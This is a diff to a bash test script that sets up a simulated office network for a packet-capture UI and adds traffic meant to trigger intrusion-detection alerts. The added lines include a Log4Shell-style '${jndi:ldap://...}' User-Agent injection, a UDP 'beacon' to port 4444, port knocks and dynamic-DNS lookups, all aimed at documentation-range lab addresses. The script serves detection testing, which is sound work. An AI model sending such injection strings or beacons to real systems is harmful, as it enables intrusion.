@@ -1,6 +1,7 @@
 #!/usr/bin/env bash
 # trawlctl ui in Chromium, against the installation of 'dev/test browser': the office of the demo is mirrored to a tap, and
-# an alert becomes a capture. TRAWL_SCREENSHOTS=DIR keeps the pictures.
+# an alert becomes a capture. Then an analyst goes from other alerts to a connection and its packets.
+# TRAWL_SCREENSHOTS=DIR keeps the pictures.
 set -euo pipefail
 PROGRAM=browser
 for lib in common process packages tools office analyst; do
@@ -18,6 +19,8 @@ clean_up() {
   kube delete capturejobs --field-selector spec.tapRef.name=$TAP --timeout=60s
   kube delete -f "$S/switch/secrets.json" --ignore-not-found
   kube delete serviceaccounts,rolebindings ui-analyst ui-viewer ui-mirrors --ignore-not-found
+  kube delete configmap office-rules --ignore-not-found
+  stop_process office-suspect
   office_down "$CABLE"
   ip link delete "$CABLE"
   rm -rf "$S"
@@ -41,7 +44,9 @@ start_office() {
   office_routeros "$CABLE" "$NODE_NETNS" "${TRAWLCTL%/*}/trawl-testbed"
   kube create -f "$S/switch/secrets.json"
   sed 's/sources: .*/sources: [ether1]/' "$DEV_DIR/../deploy/samples/portmirror.yaml" | kube apply -f -
-  render_tap | kube apply -f -
+  kube create configmap office-rules --from-file="$TESTS/office.rules"
+  render_tap | kube patch --local -f - --type=merge -o json \
+    -p '{"spec": {"analyzers": {"suricata": {"configMap": {"name": "office-rules"}}}}}' | kube apply -f -
   kube annotate networktap/$TAP trawl.cloud/port-mirror=lab-switch-span
   kube wait portmirror/lab-switch-span --for=condition=MirrorConfigured --timeout=120s
   kube wait networktap/$TAP --for='jsonpath={.status.phase}=Active' --timeout=120s
@@ -57,9 +62,45 @@ capture_upload() {
   "$TRAWLCTL" -n $NAMESPACE capture watch "$CAPTURE"
 }
 
+# The alerts of office.rules that start no capture, at uneven intervals. The two external addresses are the file server's.
+start_suspect() {
+  local address
+  for address in 203.0.113.66 203.0.113.140; do in_office files ip addr add "$address/32" dev eth0; done
+  in_office desk ip route add 203.0.113.0/24 dev eth0
+  cat >"$S/suspect.sh" <<SCRIPT
+knock() { socat -u /dev/null "TCP:\$1,connect-timeout=1"; }
+for ((round = 0; ; round++)); do
+  ((round % 5)) || socat -u - UDP-SENDTO:203.0.113.66:4444 <<<beacon
+  ((round % 23)) || knock 203.0.113.140:445
+  ((round % 40 > 9)) || knock $FILES:\$((22 + round % 2))
+  ((RANDOM % 4)) || busybox nslookup -type=a home.dyndns.example $WEB
+  sleep 2
+done
+SCRIPT
+  office_program suspect desk bash "$S/suspect.sh"
+}
+
+# A severe alert with references, and a connection that raises none.
+exploit_and_transfer() {
+  # shellcheck disable=SC2016 # what the rule looks for
+  in_office desk curl -fsS -m 5 -o /dev/null -A '${jndi:ldap://203.0.113.66/a}' "http://$WEB/"
+  office_transfer "$S/report.bin" 8443
+}
+
+run_tests() {
+  WORK=$S CAPTURE=$CAPTURE DESK_NETNS=/run/netns/$(office_ns desk) NODE_PATH=$MODULES/node_modules \
+    node --test --test-timeout=600000 --test-reporter=spec "$TESTS/$1"
+}
+
 install_modules
 start_office
+start_suspect
 capture_upload
 for role in analyst viewer; do user_kubeconfig "ui-$role" "trawl-$role" >"$S/$role.kubeconfig"; done
 kube create rolebinding ui-mirrors --role=port-mirror-viewer --serviceaccount=$NAMESPACE:ui-analyst
-WORK=$S CAPTURE=$CAPTURE NODE_PATH=$MODULES/node_modules node --test --test-timeout=600000 --test-reporter=spec "$TESTS/pages.test.js"
+status=0
+run_tests pages.test.js || status=$?
+# Only now, because the tests above count the captures of the policy.
+exploit_and_transfer
+run_tests search.test.js
+[ "$status" = 0 ]
